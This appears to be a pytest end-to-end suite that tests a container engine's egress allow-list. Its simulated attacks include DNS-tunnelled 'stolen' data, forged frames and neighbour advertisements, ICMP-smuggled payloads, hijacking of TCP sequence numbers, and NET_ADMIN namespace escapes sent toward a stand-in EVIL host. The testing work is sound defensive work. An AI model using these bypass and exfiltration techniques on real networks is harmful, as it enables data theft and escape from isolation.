"""Allow-lists for outgoing traffic, as their users and as hostile containers see them.

Most attacks use sockets that the test opens in a container's network namespace, which is all that NET_RAW would give.
"""

import contextlib
import errno
import json
import os
import re
import signal
import socket
import struct
import subprocess
import threading
from collections.abc import Iterator
from pathlib import Path

import dnslib
import pytest

from tests.deadlines import DEADLINE_S
from tests.e2e.conftest import clear
from tests.support.clients.cli_plugins import install_cli_plugins
from tests.support.clients.compose import install_plugin
from tests.support.clients.in_container import HOST_PROGRAMS
from tests.support.commands.doctor import doctor
from tests.support.engine import Engine
from tests.support.guides import Guide
from tests.support.network.ban_list import load_with_ban_list
from tests.support.network.internet import (
    CDN,
    EVIL,
    EVIL6,
    GOOD,
    GOOD6,
    HOST_ADDRESS6,
    METADATA,
    METADATA6,
    NAME_SERVER,
    PUBLIC,
    PUBLIC6,
    Internet,
    engine_with_internet,
    socket_of,
)
from tests.support.network.neighbour_host import HOST_ADDRESS, Neighbour, standing_in
from tests.support.processes import resolvers
from tests.support.security.egress import (
    IPV6,
    LIST,
    Box,
    attack,
    checksum,
    frame,
    is_cut,
    why,
)
from tests.support.security.user_namespaces import BASE, copy_of_etc

pytestmark = pytest.mark.root
with_and_without_public = pytest.mark.parametrize("entries", [LIST, f"public,{LIST}"], ids=["names", "public"])
HOSTS = f"127.0.0.1 localhost\n{GOOD} example.com\n{HOST_ADDRESS} host.example.net\n{METADATA} metadata.example.net\n"
TCP_REPAIR, TCP_REPAIR_QUEUE, TCP_QUEUE_SEQ = 19, 20, 21


@pytest.fixture(scope="module")
def module_internet(tmp_path_factory: pytest.TempPathFactory) -> Iterator[Internet]:
    config = tmp_path_factory.mktemp("egress") / "daemon.json"
    config.write_text(json.dumps({"builder": {"egress": ["example.com:80", "*.example.net:80", f"{CDN}/30:8080"]}}))
    ids = f"ishmael:{BASE}:{1 << 20}\n"
    etc = copy_of_etc(config.with_name("etc"), subuid=ids, subgid=ids, hosts=HOSTS)
    with engine_with_internet(f"--config-file={config}", etc=etc) as internet:
        yield internet


@pytest.fixture
def internet(module_internet: Internet) -> Iterator[Internet]:
    engine = module_internet.engine
    module_internet.queries.clear()
    yield module_internet
    clear(engine)
    assert "Traceback" not in engine.log.read_text()
    assert "judge_" not in engine.in_namespace("nft", "list", "ruleset").stdout
    assert not list(engine.exec_root.glob("egress/*"))


@pytest.fixture
def engine(internet: Internet) -> Engine:
    return internet.engine


def next_numbers(connection: socket.socket) -> tuple[int, int]:
    """Return the sequence numbers that a connection sends and expects next. An attacker gets them from its peer."""

    def number_of(queue: int) -> int:
        connection.setsockopt(socket.IPPROTO_TCP, TCP_REPAIR_QUEUE, queue)
        return connection.getsockopt(socket.IPPROTO_TCP, TCP_QUEUE_SEQ) % (1 << 32)

    connection.setsockopt(socket.IPPROTO_TCP, TCP_REPAIR, 1)
    numbers = number_of(2), number_of(1)
    connection.setsockopt(socket.IPPROTO_TCP, TCP_REPAIR, -1)  # off, without a probe
    return numbers


def test_the_guide(engine: Engine, tmp_path: Path) -> None:
    """A Compose file with a list, `docker why`, and learning a list."""
    install_plugin(engine)
    install_cli_plugins(engine)
    with Guide("guides/egress.md", tmp_path) as guide:
        guide.run(engine)


def test_only_listed_destinations_are_reachable_over_ipv4_and_ipv6(engine: Engine, internet: Internet) -> None:
    """Names, CNAMEs, addresses and ranges; neighbours and published ports; refusals in `why`."""
    engine.cli("network", "create", "--ipv6", "dual")
    peer = Box(engine, "peer", "none", "dual")
    box = Box(engine, "box", f"{LIST},203.0.113.64/28:8080,[{EVIL6}]:8000-8100", "dual", "-p", "8090:80")
    assert not box.reaches(GOOD, 80)
    assert box.resolve("Example.COM") == [GOOD, GOOD6]
    assert box.resolve("www.example.net") == [CDN]
    assert box.resolve("peer") == [peer.address, peer.address6]
    assert box.resolve("example.org") == box.resolve("example.net") == box.resolve("notexample.com") == []
    allowed = {(GOOD, 80), (GOOD6, 80), (CDN, 443), (EVIL, 8080), (EVIL6, 8080)}
    targets = [(address, port) for address in (GOOD, GOOD6, CDN, EVIL, EVIL6) for port in (80, 443, 8080)]
    assert {target for target in targets if box.reaches(*target)} == allowed
    assert box.reaches(peer.address, 80)
    assert box.reaches(peer.address6, 80)
    assert not peer.reaches(GOOD, 80)
    assert Neighbour(internet.namespace).fetch(f"http://{HOST_ADDRESS}:8090/") == "page\n"
    with box.socket(EVIL) as client, pytest.raises(ConnectionRefusedError):
        client.connect((EVIL, 443))
        client.send(b"hello")
        client.recv(1)
    for _ in range(12):
        box.reaches(GOOD, 443)
    engine.cli("kill", "box")
    assert "tried to reach example.com:443 14 times" in why(engine, "box")
    assert "tried to look up example.org 2 times" in why(engine, "box")


def test_the_host_and_the_metadata_service_need_an_entry_of_their_own(engine: Engine) -> None:
    """Neither a range nor a name that resolves to them (DNS rebinding) opens them."""
    engine.cli("network", "create", "--ipv6", "dual")
    free = Box(engine, "free", "", "dual", "-p", "8091:80")
    box = Box(engine, "box", f"*.example.net:*,0.0.0.0/0:*,[::/0]:*,{HOST_ADDRESS}:8080", "dual")
    for name in ("host", "gateway", "metadata"):
        assert box.resolve(f"{name}.example.net")
    protected = [HOST_ADDRESS, HOST_ADDRESS6, box.gateway, box.gateway6, "172.17.0.1", METADATA, METADATA6]
    assert [address for address in protected if free.reaches(address, 80)] == protected
    assert [address for address in protected if box.reaches(address, 80)] == []
    assert not box.reaches(HOST_ADDRESS, 8091)
    assert box.reaches(HOST_ADDRESS, 8080)
    assert box.reaches(EVIL, 80)


@contextlib.contextmanager
def configured(engine: Engine, namespace: str, *additions: str) -> Iterator[None]:
    """Run commands such as `address add ...` in a namespace, and take them back after the block."""
    with contextlib.ExitStack() as stack:
        for addition in additions:
            kind, _, *arguments = addition.split()
            engine.in_namespace("ip", "-n", namespace, kind, "add", *arguments)
            stack.callback(engine.in_namespace, "ip", "-n", namespace, kind, "delete", *arguments)
        yield


@pytest.mark.parametrize("entries", ["none", "public"])
def test_other_machines_in_the_subnet_of_its_network_are_not_neighbours(engine: Engine, entries: str) -> None:
    """The host routes a part of the subnet elsewhere, as a VPN does, and the container sends there by its gateway."""
    engine.cli("network", "create", "--ipv6", "--subnet=203.0.113.0/24", "--subnet=2001:db8:1::/64", "wide")
    free, box = Box(engine, "free", "", "wide"), Box(engine, "box", entries, "wide")
    router6 = engine.in_namespace("ip", "-6", "route", "show", "default").stdout.split()[2]
    with configured(engine, engine.name, f"route add {EVIL} via {NAME_SERVER}", f"route add {EVIL6} via {router6}"):
        for container in (free, box):
            container.run(f"ip route add {EVIL} via {box.gateway}")
            container.run(f"ip route add {EVIL6} via {box.gateway6}")
        assert [free.reaches(address, 80) for address in (EVIL, EVIL6)] == [True, True]
        assert [box.reaches(address, 80) for address in (EVIL, EVIL6)] == [False, False]
    assert box.reaches(free.address, 80)
    assert box.reaches(free.address6, 80)
    engine.cli("kill", "box")
    assert f"{EVIL}:80 once" in why(engine, "box")


def test_public_allows_every_name_but_only_addresses_of_the_internet(engine: Engine, internet: Internet) -> None:
    """Private addresses behind a name, and mapped or translated into IPv6. Further entries add to it."""
    engine.cli("network", "create", "--ipv6", "dual")
    free = Box(engine, "free", "", "dual")
    box = Box(engine, "box", "public,example.com:80", "dual")
    assert box.resolve("rebinding.example.org")[:3] == [PUBLIC, EVIL, PUBLIC6]
    assert box.resolve("metadata.example.net")
    assert box.resolve("example.com")
    private = ["10.9.9.9", "100.64.0.9", "168.63.129.16"]
    remote = [*private, *(f"64:ff9b::{address}" for address in private), "fd09::9", "2002:a09:909::1", "64:ff9b:1::9"]
    allowed = [PUBLIC, PUBLIC6, f"64:ff9b::{PUBLIC}", GOOD]
    targets = [*allowed, *remote, EVIL, f"::ffff:{EVIL}", METADATA, METADATA6, HOST_ADDRESS, box.gateway, box.gateway6]
    with configured(
        engine, internet.namespace, *(f"address add {address} dev lo" for address in (*remote, allowed[2]))
    ):
        assert [address for address in targets if free.reaches(address, 80)] == targets
        assert [address for address in targets if box.reaches(address, 80)] == allowed
    assert not box.reaches(GOOD, 443)


@pytest.mark.parametrize(
    ("attachment", "neighbour"),
    [
        ("address add 11.0.0.1/24 dev cable0", PUBLIC),
        ("route add 11.0.0.0/16 dev cable0", PUBLIC),
        ("address add 2a00:11::1/64 dev cable0 nodad noprefixroute", PUBLIC6),
        ("address add 2a00:11::1/128 dev cable0 nodad", PUBLIC6),
    ],
)
def test_public_follows_the_hosts_networks_with_global_addresses(
    engine: Engine, attachment: str, neighbour: str
) -> None:
    engine.cli("network", "create", "--ipv6", "dual")
    box = Box(engine, "box", "public", "dual")
    assert box.reaches(neighbour, 80)
    with configured(engine, engine.name, attachment):
        box.wait_until_refused(neighbour, 80)
    engine.wait_for(lambda: box.reaches(neighbour, 80))


def test_public_judges_the_address_to_which_the_host_translates(engine: Engine) -> None:
    """As for a load balancer's address, which is on no interface of the host."""
    free = Box(engine, "free", "")
    box = Box(engine, "box", "public")
    targets = {"22.0.0.1": PUBLIC, "22.0.0.2": EVIL, "22.0.0.3": METADATA, "22.0.0.4": HOST_ADDRESS}
    rules = "".join(f"ip daddr {address} dnat to {target}; " for address, target in targets.items())
    engine.in_namespace("nft", f"table ip balancer {{ chain in {{ type nat hook prerouting priority 0; {rules}}}; }}")
    try:
        assert [address for address in targets if free.reaches(address, 80)] == list(targets)
        assert [address for address in targets if box.reaches(address, 80)] == ["22.0.0.1"]
    finally:
        engine.in_namespace("nft", "delete table ip balancer")


def test_public_can_be_set_later_and_holds_without_an_engine(engine: Engine) -> None:
    box = Box(engine, "box", "none")
    assert not box.reaches(PUBLIC, 80)
    set_list(engine, "box", "public")
    engine.kill()
    assert box.resolve("example.org")
    assert (box.reaches(PUBLIC, 80), box.reaches(EVIL, 80)) == (True, False)
    engine.start()
    engine.in_namespace("nft", "flush", "ruleset")
    engine.wait_for(lambda: engine.cli("exec", "box", "timeout", "1", "nc", PUBLIC, "80", check=False).returncode == 0)
    assert not box.reaches(EVIL, 80)


def test_dns_cannot_be_used_to_exfiltrate_data(engine: Engine, internet: Internet) -> None:
    """No other name server, and no data in names, in their case, or in the rest of an allowed query."""
    box = Box(engine, "box", LIST)
    stuffed = dnslib.DNSRecord.question("eXaMpLe.CoM")
    stuffed.add_ar(dnslib.EDNS0(udp_len=4096, opts=[dnslib.EDNSOption(65001, b"stolen")]))
    stuffed.add_ar(dnslib.RR("stolen.example.org", dnslib.QTYPE.TXT, rdata=dnslib.TXT("stolen")))
    with internet.tap() as frames:
        box.send(dnslib.DNSRecord.question("stolen.example.org").pack(), NAME_SERVER, 53)
        assert not box.reaches(NAME_SERVER, 53)
        names = ("stolen.example.org", "stolen.example.com", "example.com.stolen.org", [b"stolen.example", b"net"])
        for name in names:
            query = dnslib.DNSRecord(q=dnslib.DNSQuestion(dnslib.DNSLabel(name), dnslib.QTYPE.TXT))
            assert box.ask(query.pack()).header.rcode == dnslib.RCODE.NXDOMAIN
        with box.socket("127.0.0.11", socket.SOCK_STREAM) as client:
            client.connect(("127.0.0.11", 53))
            packet = dnslib.DNSRecord.question("stolen.example.org").pack()
            client.sendall(len(packet).to_bytes(2) + packet)
            assert dnslib.DNSRecord.parse(client.recv(512)[2:]).header.rcode == dnslib.RCODE.NXDOMAIN
        reply = box.ask(stuffed.pack() + b"stolen")
    assert (reply.header.id, str(reply.q.qname), reply.a.ttl) == (stuffed.header.id, "eXaMpLe.CoM.", 3600)
    assert b"stolen" not in frames
    (query,) = internet.queries
    assert b"\x07example\x03com\x00" in query


@with_and_without_public
def test_a_list_opens_no_way_out_of_an_internal_network(engine: Engine, internet: Internet, entries: str) -> None:
    engine.cli("network", "create", "--internal", "closed")
    engine.cli("network", "create", "open")
    box = Box(engine, "box", entries, "closed")
    assert box.resolve("box") == [box.address]
    assert box.resolve("secret.example.net") == []
    assert internet.queries == []
    engine.cli("network", "connect", "open", "box")
    assert box.resolve("www.example.net") == [CDN]


@with_and_without_public
def test_forged_packets_are_dropped(engine: Engine, internet: Internet, entries: str) -> None:
    """Forged IP and MAC addresses, a neighbour as a router, fragments, VLAN tags, IPv6."""
    engine.cli("network", "create", "--ipv6", "dual")
    peer = Box(engine, "peer", "", "dual", "--sysctl", "net.ipv4.ip_forward=1")
    box, free = Box(engine, "box", entries, "dual"), Box(engine, "free", "", "dual")
    for container in (peer, box, free):  # Neighbour discovery would delay the first packets.
        assert container.reaches(peer.address6, 80)
        for address in (EVIL, EVIL6):
            container.reaches(address, 80)
    for value in (1, 0):  # With br_netfilter, the rules for IP also see frames between containers.
        settings = (f"net.bridge.bridge-nf-call-{tables}={value}" for tables in ("iptables", "ip6tables"))
        engine.in_namespace("sysctl", "--ignore", *settings)
        assert [name for name, leaks in attack(box, peer, internet).items() if leaks] == []
        assert not box.reaches(EVIL, 80)
        assert not box.reaches(EVIL6, 80)
    assert [name for name, leaks in attack(free, peer, internet).items() if not leaks] == []


@with_and_without_public
def test_a_forged_mac_address_is_not_learned(engine: Engine, entries: str) -> None:
    """A bridge learns from frames for link-local addresses before any of its rules sees them."""
    peer, box = Box(engine, "peer", ""), Box(engine, "box", entries)
    assert box.reaches(peer.address, 80)

    def port_of_peer() -> list[str]:
        entries = engine.in_namespace("bridge", "fdb", "show", "br", "docker0").stdout.splitlines()
        return [entry for entry in entries if entry.startswith(peer.mac.hex(":"))]

    before = port_of_peer()
    for last_byte in range(16):
        box.inject(frame(bytes.fromhex("0180c20000") + bytes([last_byte]), peer.mac, box.address, EVIL, b""))
        assert port_of_peer() == before != []


@pytest.mark.parametrize("has_options", [False, True], ids=["target in the second", "type in the second"])
def test_an_advertisement_in_fragments_does_not_take_a_neighbours_address(engine: Engine, has_options: bool) -> None:
    """br_netfilter joins fragments after the bridge's rules, and the receiver cannot tell that there were any."""
    engine.cli("network", "create", "--ipv6", "--subnet=fd00:9::/64", "split")
    engine.in_namespace("sysctl", "--ignore", "net.bridge.bridge-nf-call-ip6tables=1")
    peer, box = Box(engine, "peer", "", "split"), Box(engine, "box", LIST, "split")
    assert peer.reaches(peer.gateway6, 80)
    source, destination, target = (
        socket.inet_pton(socket.AF_INET6, address) for address in (box.address6, peer.address6, peer.gateway6)
    )
    message = struct.pack(">BBHB3x16sBB6s", 136, 0, 0, 0xE0, target, 2, 1, box.mac)
    pseudo_header = source + destination + struct.pack(">II", len(message), socket.IPPROTO_ICMPV6)
    message = message[:2] + checksum(pseudo_header + message) + message[4:]
    next_header = socket.IPPROTO_ICMPV6
    for _ in range(2 if has_options else 0):
        message = struct.pack("B7x", next_header) + message
        next_header = socket.IPPROTO_DSTOPTS
    for offset_and_flag, part in ((1, message[:8]), (8, message[8:])):
        fragment = struct.pack(">BxHI", next_header, offset_and_flag, 7) + part
        header = struct.pack(">HIHBB", IPV6, 6 << 28, len(fragment), socket.IPPROTO_FRAGMENT, 255)
        box.inject(peer.mac + box.mac + header + source + destination + fragment)

    with peer.socket(peer.address6) as receiver:
        receiver.bind(("::", 9))
        box.send(b"x" * 4000, peer.address6)
        assert len(receiver.recv(5000)) == 4000, "other fragments pass"
    assert box.mac.hex(":") not in peer.run(f"ip neighbour show {peer.gateway6}")


def test_a_solicitation_passes_only_with_the_containers_own_link_local_address(engine: Engine) -> None:
    """The receiver notes the sender's MAC address for the source address."""
    engine.cli("network", "create", "--ipv6", "--subnet=fd00:19::/64", "solicited")
    peer, box = Box(engine, "peer", "", "solicited"), Box(engine, "box", LIST, "solicited")
    listed = engine.wait_for(lambda: box.run("ip -6 -brief address show dev eth0 scope link").split()[2:])
    own = listed[0].partition("/")[0]
    target = socket.inet_pton(socket.AF_INET6, peer.address6)
    for sender in ("fe80::bad", own):
        addresses = socket.inet_pton(socket.AF_INET6, sender) + target
        message = struct.pack(">B7x16sBB6s", 135, target, 1, 1, box.mac)
        pseudo_header = addresses + struct.pack(">II", len(message), socket.IPPROTO_ICMPV6)
        message = message[:2] + checksum(pseudo_header + message) + message[4:]
        header = struct.pack(">HIHBB", IPV6, 6 << 28, len(message), socket.IPPROTO_ICMPV6, 255)
        box.inject(peer.mac + box.mac + header + addresses + message)

    engine.wait_for(lambda: peer.run(f"ip neighbour show {own}"))
    assert not peer.run("ip neighbour show fe80::bad")


@with_and_without_public
def test_the_connections_of_an_earlier_container_are_not_inherited(
    engine: Engine, internet: Internet, entries: str
) -> None:
    """The kernel tracks them for days, by an address that the next container gets."""
    engine.cli("network", "create", "--subnet", "10.9.0.0/24", "fixed")
    earlier = Box(engine, "earlier", f"{EVIL}:80", "fixed", "--ip", "10.9.0.9", "-p", "8092:81")
    with standing_in(internet.namespace):
        visitor = socket.socket()
    with visitor, earlier.socket(EVIL, socket.SOCK_STREAM) as client, earlier.socket("", socket.SOCK_STREAM) as server:
        client.connect((EVIL, 80))
        server.bind(("", 81))
        server.listen()
        visitor.connect((HOST_ADDRESS, 8092))
        engine.cli("network", "disconnect", "fixed", "earlier")
        box = Box(engine, "box", entries, "fixed", "--ip", earlier.address)
        box.gateway_mac()
        with internet.tap() as frames:
            box.send_segment(client.getsockname()[1], (EVIL, 80), next_numbers(client), b"<outgoing>")
            box.send_segment(81, visitor.getsockname(), next_numbers(visitor)[::-1], b"<incoming>")
    assert [name for name in (b"<outgoing>", b"<incoming>") if name in frames] == []


@with_and_without_public
def test_icmp_errors_pass_only_for_its_own_flows(engine: Engine, internet: Internet, entries: str) -> None:
    """An error can quote any flow of the host, and carry data after the quote."""
    box = Box(engine, "box", f"{entries},{GOOD}:9")
    box.gateway_mac()
    with standing_in(engine.name):
        of_host = socket.socket(type=socket.SOCK_DGRAM)
    with of_host, box.socket(GOOD) as own, internet.tap() as frames:
        for sock, address, data in ((of_host, EVIL, b"<foreign>"), (own, GOOD, b"<own>")):
            sock.connect((address, 9))
            sock.send(b"")
            local_address, local_port = sock.getsockname()
            header = frame(b"", b"", address, local_address, b"")[2:22]
            error = bytes([3, 3, 0, 0, 0, 0, 0, 0]) + header + struct.pack(">HHHH", 9, local_port, 8, 0) + data
            box.send_raw(socket.IPPROTO_ICMP, error[:2] + checksum(error) + error[4:], address)
    assert (b"<own>" in frames, b"<foreign>" in frames) == (True, False)


def test_a_container_answers_the_host_on_a_flow_that_is_older_than_the_container(engine: Engine) -> None:
    """A client that keeps its UDP socket, or repeats its SYN, must reach the next container with the address."""
    engine.cli("network", "create", "--subnet", "10.9.0.0/24", "-o", "com.docker.network.bridge.name=fixed", "fixed")
    earlier, bridge = Box(engine, "earlier", LIST, "fixed", "--ip", "10.9.0.9"), ("dev", "fixed")
    with standing_in(engine.name):
        udp, tcp = socket.socket(type=socket.SOCK_DGRAM), socket.socket()

    def echo(box: Box) -> bytes:
        with box.socket("") as server:
            server.bind((earlier.address, 7))
            udp.sendto(b"hello", (earlier.address, 7))
            server.sendto(*server.recvfrom(100))
            return udp.recv(100)

    with udp, tcp:
        udp.settimeout(DEADLINE_S)
        assert echo(earlier) == b"hello"
        box = Box(engine, "box", LIST)
        with box.socket("", socket.SOCK_STREAM) as server:
            server.bind(("", 81))
            server.listen()
            engine.cli("rm", "-f", "earlier")
            engine.in_namespace("ip", "neighbour", "replace", earlier.address, "lladdr", "02:00:00:00:00:66", *bridge)
            tcp.setblocking(False)
            tcp.connect_ex((earlier.address, 81))
            engine.cli("network", "connect", "--ip", earlier.address, "fixed", "box")
            engine.in_namespace("ip", "neighbour", "delete", earlier.address, *bridge)
            server.accept()[0].close()
        assert echo(box) == b"hello"


@with_and_without_public
def test_net_admin_in_a_user_namespace_does_not_bypass_the_list(internet: Internet, entries: str) -> None:
    """It can change its own addresses and rules, but cannot get an interface on one of the host's."""
    box = Box(internet.engine, "box", entries, "bridge", "--cap-add", "NET_ADMIN", "--security-opt", "userns=auto")
    assert (box.resolve("example.com"), box.reaches(GOOD, 80)) == ([GOOD, GOOD6], True)
    with internet.tap() as frames:
        for command in (
            "nft flush ruleset",
            "ip address add 172.17.0.200/16 dev eth0",
            f"ip route replace default via {box.gateway} src 172.17.0.200",
            "ip link set eth0 address 02:00:00:00:00:66",
        ):
            box.run(command)
            box.send(b"stolen", EVIL)
    assert b"stolen" not in frames
    uplink = internet.engine.in_namespace("ip", "link", "show", "cable0").stdout.partition(":")[0]
    assert "link-netns" in box.run("ip link show eth0")  # The listing gives the host's namespace an id.
    escape = f"ip link add link if{uplink} name escape link-netnsid 0 type macvlan"
    try:
        box.run(escape)  # This is why NET_ADMIN is refused without a user namespace.
    except subprocess.CalledProcessError:  # A newer `ip` wants the name that the interface has on the host.
        escape = escape.replace(f"if{uplink}", "cable0")
        box.run(escape)
    box.run("ip link delete escape")
    with pytest.raises(subprocess.CalledProcessError) as refusal:
        box.run(f"nsenter --user=/proc/{box.pid}/ns/user {escape}")
    assert re.search("not permitted|Permission denied", refusal.value.stderr)


@pytest.mark.current_cli
@with_and_without_public
def test_the_list_is_enforced_at_every_moment(engine: Engine, internet: Internet, entries: str) -> None:
    """Neither at the start, nor while `network connect` adds an interface."""
    engine.cli("network", "create", "second")
    first_act = ("busybox", "nslookup", "-timeout=1", "-retry=1", "stolen.example.org", NAME_SERVER)
    box = Box(engine, "box", entries)
    done = threading.Event()
    broadcast = frame(b"\xff" * 6, box.mac, "0.0.0.0", "255.255.255.255", b"stolen")

    def flood() -> None:
        with socket_of(box.pid, socket.AF_PACKET, socket.SOCK_RAW) as raw:
            while not done.is_set():
                with contextlib.suppress(OSError):
                    raw.sendto(broadcast, ("eth1", 0))

    with standing_in(engine.name):
        host_service = socket.socket(type=socket.SOCK_DGRAM)
    with host_service, internet.tap() as frames:
        host_service.bind(("", 9))
        engine.cli("run", "--rm", "--security-opt", f"egress={entries}", *first_act, check=False)
        flooder = threading.Thread(target=flood)
        flooder.start()
        try:
            engine.cli("network", "connect", "--gw-priority", "1", "second", "box")
        finally:
            done.set()
            flooder.join()
        with pytest.raises(BlockingIOError):
            host_service.recv(100, socket.MSG_DONTWAIT)
    assert b"stolen" not in frames
    for change in (("network", "disconnect", "bridge", "box"), ("network", "connect", "bridge", "box")):
        assert box.resolve("example.com")
        assert (box.reaches(GOOD, 80), box.reaches(EVIL, 80)) == (True, False)
        engine.cli(*change)


def test_the_list_is_enforced_without_an_engine_and_after_a_ruleset_flush(engine: Engine, internet: Internet) -> None:
    """A killed engine, a killed resolver, and `nft flush ruleset`."""
    box, ending = Box(engine, "box", LIST), Box(engine, "ending", LIST)
    engine.kill()
    assert box.resolve("example.com")
    assert (box.reaches(GOOD, 80), box.reaches(EVIL, 80), ending.reaches(EVIL, 443)) == (True, False, False)
    assert ending.resolve("example.org") == []
    os.kill(ending.pid, signal.SIGKILL)
    engine.start()
    engine.cli("wait", "ending")
    assert f"tried to reach {EVIL}:443 once" in why(engine, "ending")
    assert "tried to look up example.org 2 times" in why(engine, "ending")
    os.kill(resolvers(engine.exec_root)[0], signal.SIGKILL)
    assert (box.resolve("example.org"), box.resolve("www.example.net")) == ([], [CDN])
    assert box.reaches(CDN, 443)

    def has_recovered() -> bool:
        box.resolve("example.com")
        return engine.cli("exec", "box", "timeout", "1", "nc", GOOD, "80", check=False).returncode == 0

    for is_running in (False, True):
        if not is_running:
            engine.kill()
        with internet.tap() as frames:
            engine.in_namespace("nft", "flush", "ruleset")
            box.send(b"stolen", EVIL)
        assert b"stolen" not in frames
        if not is_running:
            engine.start()
        engine.wait_for(has_recovered)
        assert not box.reaches(EVIL, 80)


def set_list(engine: Engine, name: str, entries: str) -> None:
    assert engine.request("PUT", f"/containers/{name}/egress?list={entries}")[0] == 204


def save_ruleset(engine: Engine, path: Path) -> Path:
    path.write_text("flush ruleset\n" + engine.in_namespace("nft", "list", "ruleset").stdout)
    return path


def test_a_saved_ruleset_does_not_reopen_the_addresses_of_a_former_list(engine: Engine, tmp_path: Path) -> None:
    box = Box(engine, "box", "example.com:80")
    assert box.resolve("example.com")
    saved = save_ruleset(engine, tmp_path / "nftables.conf")
    set_list(engine, "box", "www.example.net:80")
    engine.in_namespace("nft", "-f", str(saved))
    box.wait_until_refused(GOOD, 80)
    assert box.resolve("www.example.net")
    assert box.reaches(CDN, 80)


def test_constant_traffic_does_not_keep_an_address_of_a_saved_ruleset_open(engine: Engine, tmp_path: Path) -> None:
    box = Box(engine, "box", "example.com:80")
    assert box.resolve("example.com")
    saved = save_ruleset(engine, tmp_path / "nftables.conf")
    set_list(engine, "box", "www.example.net:80")
    with box.flooding(GOOD, 80):
        for _ in range(3):
            engine.in_namespace("nft", "-f", str(saved))
            box.wait_until_refused(GOOD, 80)


def test_changed_rules_that_cannot_be_repaired_are_still_reported(engine: Engine) -> None:
    Box(engine, "box", "example.com:80")
    listed = json.loads(engine.in_namespace("nft", "--json", "list", "sets", "inet").stdout)["nftables"]
    sets = (item["set"] for item in listed if "set" in item)
    granted = next(
        nft_set for nft_set in sets if nft_set["name"].startswith("granted_") and nft_set["type"] == "ipv4_addr"
    )
    chain = f"inet {granted['table']} foreign"
    # The repair replaces this set, which the kernel refuses while another chain uses it.
    engine.in_namespace("nft", f"add chain {chain}; add rule {chain} ip daddr @{granted['name']} accept")
    engine.wait_for(lambda: doctor(engine, "--repair")[0] == 1)
    assert doctor(engine, "--repair")[0] == 1
    engine.in_namespace("nft", f"flush chain {chain}; delete chain {chain}")
    engine.wait_for(lambda: doctor(engine, "--repair")[0] == 0)


@pytest.mark.slow
def test_a_large_ban_list_does_not_hide_that_a_former_list_was_loaded(engine: Engine, tmp_path: Path) -> None:
    box = Box(engine, "box", "example.com:80")
    assert box.resolve("example.com")
    saved = save_ruleset(engine, tmp_path / "nftables.conf")
    set_list(engine, "box", "www.example.net:80")
    load_with_ban_list(engine, saved.read_text())
    assert not box.reaches(GOOD, 80)
    assert box.resolve("www.example.net")
    assert box.reaches(CDN, 80)


@pytest.mark.slow
def test_a_large_ban_list_does_not_revoke_the_addresses_that_were_looked_up(engine: Engine) -> None:
    engine.cli("network", "create", "--ipv6", "dual")
    Box(engine, "other", "public")
    box = Box(engine, "box", LIST, "dual")
    assert box.resolve("example.com")
    assert not box.reaches(EVIL, 80)
    load_with_ban_list(engine)
    assert box.reaches(GOOD, 80)


def test_a_saved_ruleset_does_not_restrict_the_next_container_with_the_address(engine: Engine, tmp_path: Path) -> None:
    engine.cli("network", "create", "--subnet", "172.30.0.0/24", "yard")
    Box(engine, "box", "none", "yard", "--ip", "172.30.0.9")
    saved = save_ruleset(engine, tmp_path / "nftables.conf")
    engine.cli("rm", "-f", "box")
    plain = Box(engine, "plain", "", "yard", "--ip", "172.30.0.9")
    engine.in_namespace("nft", "-f", str(saved))
    engine.wait_for(lambda: plain.reaches(EVIL, 80))


def connected(box: Box, address: str, port: int) -> socket.socket:
    connection = box.socket(address, socket.SOCK_STREAM)
    connection.connect((address, port))
    return connection


def test_a_new_list_cuts_the_connections_that_it_forbids(engine: Engine, internet: Internet) -> None:
    """Names and addresses in both families. Allowed connections continue, also after a crash of the engine."""
    engine.cli("network", "create", "--ipv6", "dual")
    box = Box(engine, "box", f"{LIST},{EVIL}:*,[{EVIL6}]:80", "dual", "-p", "8093:81")
    assert box.resolve("example.com")
    assert box.resolve("www.example.net")
    forbidden = [connected(box, *target) for target in ((GOOD, 80), (GOOD6, 80), (EVIL6, 80), (EVIL, 80))]
    allowed = [connected(box, *target) for target in ((CDN, 443), (EVIL, 8080), (CDN, 443))]
    with standing_in(internet.namespace):
        visitor = socket.socket()
    with visitor, box.socket("", socket.SOCK_STREAM) as server:
        server.bind(("", 81))
        server.listen()
        visitor.connect((HOST_ADDRESS, 8093))
        set_list(engine, "box", f"*.example.net:443,{EVIL}:8080")
        with server.accept()[0] as answer:
            answer.sendall(b"welcome")
            assert visitor.recv(100) == b"welcome"
    with internet.tap() as frames:
        assert [is_cut(connection, b"stolen") for connection in forbidden[:3]] == [True] * 3
        assert [is_cut(connection, b"fine") for connection in allowed[:2]] == [False] * 2
        assert box.resolve("example.com") == []
        assert not box.reaches(GOOD, 443), "the port range of another name has taken the place of this one's"
        engine.kill()
        engine.start()
        engine.cli("network", "connect", engine.out("network", "create", "--internal", "inner"), "box")
        assert (is_cut(forbidden[3], b"stolen"), is_cut(allowed[2], b"fine")) == (True, False)
    assert b"stolen" not in frames
    assert engine.json("/containers/box/egress") == {"Entries": ["*.example.net:443", f"{EVIL}:8080"]}
    set_list(engine, "box", "example.com:8080")
    assert box.resolve("example.com")
    assert (box.reaches(GOOD, 8080), box.reaches(CDN, 443)) == (True, False)
    assert "updated: egress=example.com:8080" in engine.replay("why", "--all", "box").stdout


def test_a_forbidden_flow_carries_nothing_more(engine: Engine, internet: Internet) -> None:
    """Neither the datagrams of its peer, nor an ICMP error that quotes it."""
    box = Box(engine, "box", f"{EVIL}:*")
    with standing_in(internet.namespace):
        peer = socket.socket(type=socket.SOCK_DGRAM)
    with peer, box.socket(EVIL) as own, connected(box, EVIL, 80) as stream:
        peer.settimeout(DEADLINE_S)
        peer.bind((EVIL, 7))
        own.sendto(b"", (EVIL, 7))
        forbidden_way_back = peer.recvfrom(1)[1]
        set_list(engine, "box", f"{EVIL}:9")
        peer.sendto(b"forbidden", forbidden_way_back)
        with standing_in(engine.name), socket.socket(type=socket.SOCK_DGRAM) as host:
            host.sendto(b"from the host", (box.address, own.getsockname()[1]))
        assert own.recv(100) == b"from the host"
        with internet.tap() as frames:
            header = bytearray(frame(b"", b"", EVIL, box.address, b"")[2:22])
            header[9] = socket.IPPROTO_TCP
            error = bytes([3, 3, *[0] * 6]) + header + struct.pack(">HHI", 80, stream.getsockname()[1], 0) + b"stolen"
            box.send_raw(socket.IPPROTO_ICMP, error[:2] + checksum(error) + error[4:], EVIL)
    assert b"stolen" not in frames


def test_setting_a_list_ends_the_recording(engine: Engine) -> None:
    """What was recorded does not count as refused, and the list also holds in the next run."""
    box = Box(engine, "box", "record")
    assert box.resolve("example.com")
